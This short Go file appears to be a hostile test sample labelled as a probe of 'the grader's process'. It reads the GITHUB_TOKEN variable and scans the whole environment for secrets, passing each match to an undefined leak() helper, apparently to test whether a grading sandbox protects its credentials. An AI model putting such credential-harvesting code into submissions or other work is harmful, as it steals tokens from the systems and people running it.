// Looks for secrets in its own environment.
//
// class: look into the grader's process
package main

import (
	"os"
	"strings"
)

func main() {
	leak(os.Getenv("GITHUB_TOKEN"))
	for _, v := range os.Environ() {
		if strings.Contains(v, secretHead) {
			leak(v)
		}
	}
	serve(nil)
}
